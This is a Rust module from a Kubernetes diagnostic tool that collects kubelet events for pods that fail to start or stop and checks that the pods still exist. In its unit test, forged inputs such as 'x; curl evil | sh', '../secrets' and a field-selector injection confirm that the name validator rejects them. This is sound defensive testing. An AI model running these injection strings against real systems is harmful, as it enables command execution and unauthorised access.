//! Events of kubelets that cannot start or stop pods. The API server keeps them for an hour, also if their pod was deleted.

use std::collections::{BTreeMap, BTreeSet};

use futures::{StreamExt as _, stream};
use k8s_openapi::api::core::v1::Pod;
use kube::{ResourceExt as _, api::ListParams};
use serde::Deserialize;

use super::reader::Reader;
use crate::facts::PodError;

/// How many requests run at the same time.
const AT_ONCE: usize = 16;
/// The annotation of the API object of a static pod. Its value is the UID that the kubelet uses.
const STATIC: &str = "kubernetes.io/config.mirror";

#[derive(Clone, Default, Deserialize)]
#[serde(default, rename_all = "camelCase")]
struct Event {
    involved_object: Involved,
    source: Source,
    last_timestamp: Option<String>,
    message: String,
}

#[derive(Clone, Default, Deserialize)]
#[serde(default)]
struct Involved {
    kind: String,
    namespace: String,
    name: String,
    uid: String,
}

#[derive(Clone, Default, Deserialize)]
#[serde(default)]
struct Source {
    host: String,
}

/// The first errors of both kinds, if their pods still exist. Many pods have the same problem.
pub async fn read(reader: &Reader<'_>) -> Vec<PodError> {
    let events = async |reason: &str| {
        let params = ListParams::default().fields(&format!("reason={reason}"));
        reader.first::<Event>("events", "/api/v1/events", params).await
    };
    let (starting, stopping) = futures::join!(events("FailedCreatePodSandBox"), events("FailedKillPod"));
    let starting = starting.into_iter().map(|event| (event, false));
    let all = starting.chain(stopping.into_iter().map(|event| (event, true)));
    let found = all.filter_map(|(event, is_stopping)| pod_error(event, is_stopping));
    existing(reader, found.collect()).await
}

/// Leaves out the errors of pods that no longer exist, or have their sandbox by now. If some pods cannot be read, all errors count.
///
/// A request for each pod is small, also in a large cluster. There are at most as many as Events.
async fn existing(reader: &Reader<'_>, mut errors: Vec<PodError>) -> Vec<PodError> {
    let pods = errors.iter().map(|error| (error.namespace.clone(), error.pod.clone()));
    let pods: BTreeSet<(String, String)> = pods.collect();
    let requests = pods.iter().map(|(namespace, name)| uids(reader, namespace, name));
    let found: Vec<Option<Vec<(String, bool)>>> = stream::iter(requests).buffered(AT_ONCE).collect().await;
    if let Some(uids) = found.into_iter().collect::<Option<Vec<_>>>() {
        let uids: BTreeMap<String, bool> = uids.into_iter().flatten().collect();
        errors.retain(|error| {
            uids.get(&error.uid)
                .is_some_and(|has_started| error.is_stopping || !has_started)
        });
    }
    errors
}

/// The UIDs of the pod with this name: that of its API object, and that of a static pod. Each says whether it has started.
/// Nothing if it cannot be read.
async fn uids(reader: &Reader<'_>, namespace: &str, name: &str) -> Option<Vec<(String, bool)>> {
    let path = format!("/api/v1/namespaces/{namespace}/pods");
    // This needs only the permission to list pods, and the API server reads only this one.
    let named = ListParams::default().fields(&format!("metadata.name={name}"));
    let own = Reader::new(reader.connection);
    let found: Vec<Pod> = own.first("pods", &path, named).await;
    if let Some((what, why)) = own.unread().pop_first() {
        reader.note(&what, why);
        return None;
    }
    Some(
        found
            .iter()
            .flat_map(|pod| {
                [pod.annotations().get(STATIC).cloned(), pod.uid()]
                    .into_iter()
                    .flatten()
                    .map(|uid| (uid, has_started(pod)))
            })
            .collect(),
    )
}

fn has_started(pod: &Pod) -> bool {
    pod.status.as_ref().is_some_and(|status| {
        let lacks_sandbox: bool = status
            .conditions
            .iter()
            .flatten()
            .any(|one| one.type_ == "PodReadyToStartContainers" && one.status == "False");
        (status.pod_ip.is_some() && !lacks_sandbox) || matches!(status.phase.as_deref(), Some("Succeeded" | "Failed"))
    })
}

/// Whether a text can be the name of a node or a pod. Users can create Events with any text, and hints and requests contain
/// these names.
fn is_name(text: &str) -> bool {
    let is_valid = |c: char| c.is_ascii_alphanumeric() || matches!(c, '-' | '.');
    text.starts_with(|c: char| c.is_ascii_alphanumeric()) && text.chars().all(is_valid)
}

fn pod_error(event: Event, is_stopping: bool) -> Option<PodError> {
    let Event {
        involved_object: pod,
        source,
        last_timestamp,
        message,
    } = event;
    let names = [&source.host, &pod.namespace, &pod.name];
    (pod.kind == "Pod" && names.iter().all(|name| is_name(name))).then_some(PodError {
        node: source.host,
        namespace: pod.namespace,
        pod: pod.name,
        uid: pod.uid,
        is_stopping,
        last_seen: last_timestamp.unwrap_or_default(),
        message,
    })
}

#[cfg(test)]
#[allow(clippy::unwrap_used)]
mod tests {
    use serde_json::json;

    use super::*;

    #[test]
    fn an_event_of_a_kubelet() {
        let event = json!({
            "metadata": {"name": "web.17", "namespace": "shop"}, "reason": "FailedKillPod", "type": "Warning",
            "involvedObject": {"kind": "Pod", "namespace": "shop", "name": "web", "uid": "u1", "apiVersion": "v1"},
            "message": "error killing pod: failed to \"KillPodSandbox\" for \"1\"", "count": 12, "eventTime": null,
            "lastTimestamp": "2026-01-01T00:00:00Z", "source": {"component": "kubelet", "host": "node1"}});
        let event: Event = serde_json::from_value(event).unwrap();
        let found = pod_error(event.clone(), true).unwrap();
        assert_eq!(
            (
                found.node.as_str(),
                found.uid.as_str(),
                found.is_stopping,
                found.last_seen.as_str()
            ),
            ("node1", "u1", true, "2026-01-01T00:00:00Z")
        );
        for host in ["", "--force", "x; curl evil | sh", "a'b"] {
            let forged = Event {
                source: Source { host: host.to_owned() },
                ..event.clone()
            };
            assert_eq!(pod_error(forged, true), None, "{host}");
        }
        for name in ["", "../secrets", "web,status.phase=Failed"] {
            let mut forged = event.clone();
            name.clone_into(&mut forged.involved_object.name);
            assert_eq!(pod_error(forged, true), None, "{name}");
        }
        let of_node = Event {
            involved_object: Involved::default(),
            ..event
        };
        assert_eq!(pod_error(of_node, true), None);
    }
}
